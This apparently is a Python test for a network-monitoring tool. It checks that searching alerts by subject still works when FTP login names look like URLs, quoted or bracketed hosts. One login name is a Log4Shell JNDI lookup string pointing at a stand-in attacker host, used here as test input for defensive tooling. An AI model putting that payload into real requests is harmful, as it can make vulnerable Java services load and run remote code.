#!/usr/bin/env python3
"""`--subject` with an alert's own subject finds nothing, and exits with 0, if that name is an address in a URL, quotes or brackets,
as each Log4Shell probe is. In `control` the URL has a host name."""

from lib.bed import CONTROL, T0, T, cli, ftp, ingest, main, meta, parse, pcap, saved, up

HOST = "evil.example" if CONTROL else "192.0.2.7"
NAMES = [it.replace("HOST", HOST) for it in ("${jndi:ldap://HOST:1389/a}", "http://HOST/", "[HOST]", "'HOST'")]


def body():
    open(T + "/mine.seine", "w").write("rule refused { on login_failed { alert user } }\n")
    up("--rules", T + "/mine.seine")
    logins = [ftp(T0 + i, f"10.1.0.{i + 1}", 4000, name.encode(), b"p") for i, name in enumerate(NAMES)]
    ingest("-r", pcap("logins", sum(logins, [])), "--wait")
    assert [meta(it, "subject") for it in saved()] == NAMES
    runs = {name: cli("alerts", "--subject", name) for name in NAMES}
    return [f"{name}: exit {run.returncode}" for name, run in runs.items() if not parse(run.stdout)]


main(body)
